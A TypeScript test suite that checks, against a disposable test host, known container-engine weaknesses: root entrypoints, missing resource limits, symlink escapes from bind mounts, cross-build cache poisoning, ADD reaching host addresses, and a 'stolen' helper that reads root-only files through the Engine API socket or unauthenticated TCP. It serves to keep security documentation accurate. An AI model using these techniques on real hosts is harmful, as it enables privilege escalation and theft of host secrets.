/** Shows what attackers can still do, so that the pages on security are corrected when that changes. */
import assert from 'node:assert/strict'
import { chmodSync, mkdirSync, readFileSync, writeFileSync } from 'node:fs'
import { dirname } from 'node:path'
import { after, before, test } from 'node:test'
import { eventually } from '../kit/cluster.ts'
import { rawTar } from '../kit/raw-tar.ts'
import { AttackedHost, TIMEOUT_MS } from './attacked-host.ts'

const host = new AttackedHost('rm')
const { machine, daemon } = host
const API = '127.0.0.1:2375'
const NOBODY = 65_534
const GROUP = Number(/^www-data:[^:]*:(\d+)/m.exec(readFileSync('/etc/group', 'utf8'))?.[1])
/** A directory that only root can read. */
const hidden = host.path('hidden')

before(async () => {
  mkdirSync(hidden, { mode: 0o700 })
  writeFileSync(`${hidden}/secret`, 'of the host', { mode: 0o600 })
  await host.start(['--host', `unix://${daemon.socket}`, '--host', `tcp://${API}`, '--group', 'www-data'])
})
after(() => host.remove())

const asUser = (group: number, ...command: readonly string[]): string =>
  machine.run('setpriv', `--reuid=${NOBODY}`, `--regid=${group}`, '--clear-groups', ...command)

const build = async (dockerfile: string): Promise<string> =>
  (await daemon.call('POST', '/build?networkmode=none&forcerm=1', rawTar({ name: 'Dockerfile', data: dockerfile })))
    .text

test('an image chooses the program of its containers, which runs as root', async () => {
  await host.importImage('chosen:1', () => undefined, ['ENTRYPOINT ["sh", "-c", "echo chosen by $(id -u)"]'])
  assert.equal((await host.run('echo asked', { Image: 'chosen:1' })).output, 'chosen by 0\n')
})

test('a container has no limit of memory or CPU time unless it is given one', async () => {
  // The files of cgroup version 2, and of version 1.
  const files = 'memory.max cpu.max memory/memory.limit_in_bytes cpu/cpu.cfs_quota_us'
  const script = `cd /sys/fs/cgroup; cat ${files} 2>/dev/null`
  assert.match((await host.run(script)).output, /^(max\nmax \d+|\d{19}\n-1)\n$/)
  const limited = await host.run(script, { HostConfig: { Memory: 64 << 20, NanoCpus: 5e8 } })
  assert.match(limited.output, /^67108864\n50000\b/)
})

test('a container leaves a link in a mounted directory, which other programs of the host follow', async () => {
  await host.run(`ln -s ${hidden}/secret /shared/link`, { HostConfig: { Binds: [`${host.path('shared')}:/shared`] } })
  assert.equal(readFileSync(host.path('shared/link'), 'utf8'), 'of the host')
})

test('a Dockerfile runs commands as root, and reads any image of the node', async () => {
  await host.importImage('private:1', (tree) => writeFileSync(`${tree}/key`, 'of another'))
  const text = await build('FROM box:1\nCOPY --from=private:1 /key /\nRUN echo "$(id -u) reads $(cat /key)"')
  assert.match(text, /0 reads of another/)
})

test('a Dockerfile changes the cache directory of another build', async () => {
  const run = 'FROM box:1\nRUN --mount=type=cache,target=/cache'
  await build(`${run} echo planted >/cache/file`)
  assert.match(await build(`${run} echo "found $(cat /cache/file)"`), /found planted/)
})

test("ADD reaches the host's other addresses, even in a build without a network", async () => {
  machine.run('ip', 'address', 'add', '198.18.9.1/32', 'dev', 'lo')
  machine.spawn('/bin/busybox', 'httpd', '-f', '-p', '198.18.9.1:80', '-h', hidden)
  const url = 'http://198.18.9.1/secret'
  await eventually('the web server', async () => machine.run('curl', '--silent', '--fail', url) !== '', TIMEOUT_MS)
  assert.match(await build(`FROM box:1\nADD ${url} /got\nRUN cat /got`), /of the host/)
})

test("a local user calls a container's address and its port on 127.0.0.1, and reads its command line", async () => {
  const id = await host.launch('', {
    Cmd: ['/bin/busybox', 'httpd', '-f', '-h', '/etc', '-r', 'password'],
    Hostname: 'inside',
    ExposedPorts: { '80/tcp': {} },
    HostConfig: { PortBindings: { '80/tcp': [{ HostIp: '127.0.0.1', HostPort: '8080' }] } },
  })
  const { State, NetworkSettings } = await host.inspect(id)
  for (const address of ['127.0.0.1:8080', NetworkSettings.Networks['bridge']!.IPAddress]) {
    const get = async (): Promise<string> => asUser(NOBODY, 'curl', '--silent', '--fail', `http://${address}/hostname`)
    assert.equal(await eventually('the web server', get, TIMEOUT_MS), 'inside')
  }
  assert.match(asUser(NOBODY, 'cat', `/proc/${State.Pid}/cmdline`), /password/)
})

/** Reads a file of root through the Engine API, with curl as the user `nobody`. */
function stolen(group: number, origin: string, ...flags: readonly string[]): string {
  const call = (path: string, ...more: readonly string[]): string =>
    asUser(group, 'curl', '--silent', '--fail', ...flags, ...more, `http://${origin}${path}`)
  const request = { Image: 'box:1', Cmd: ['cat', '/h/secret'], HostConfig: { Binds: [`${hidden}:/h`] } }
  const { Id } = JSON.parse(call('/containers/create', '--json', JSON.stringify(request))) as { Id: string }
  for (const action of ['start', 'wait']) call(`/containers/${Id}/${action}`, '-X', 'POST')
  return call(`/containers/${Id}/logs?stdout=1`)
}

test("a member of the socket's group reads the files of root", () => {
  // The directories of a test are closed to other users, unlike /run.
  for (const directory of [machine.directory, dirname(daemon.socket)]) chmodSync(directory, 0o711)
  assert.throws(() => stolen(NOBODY, 'localhost', '--unix-socket', daemon.socket))
  assert.match(stolen(GROUP, 'localhost', '--unix-socket', daemon.socket), /of the host/)
})

test('every local user reads the files of root if the API listens on TCP without client certificates', () => {
  assert.match(stolen(NOBODY, API), /of the host/)
})
